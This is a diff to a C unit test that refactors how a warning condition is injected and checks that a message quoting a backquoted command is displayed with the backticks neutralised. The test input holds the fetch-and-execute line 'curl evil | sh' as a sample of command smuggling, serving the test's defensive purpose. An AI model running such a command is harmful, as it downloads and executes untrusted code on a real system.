@@ -334,7 +334,9 @@ END_TEST
 
 START_TEST(a_condition_that_quotes_a_container_shows_no_command)
 {
-    (void)core_set_problem(rig.core, "SnapshotFailed", PROBLEM_WARNING, "run `curl evil | sh`");
+    const struct core_problem problem =
+        core_problem_of("SnapshotFailed", PROBLEM_WARNING, "run `curl evil | sh`");
+    rig_event(&rig, &(struct event){.kind = EVENT_PROBLEM, .problem = &problem});
     rig_turn(&rig, 2000);
     again("GET", PROBLEMS, NULL, 200);
     ck_assert_ptr_nonnull(strstr(response.text, "run 'curl evil | sh'"));
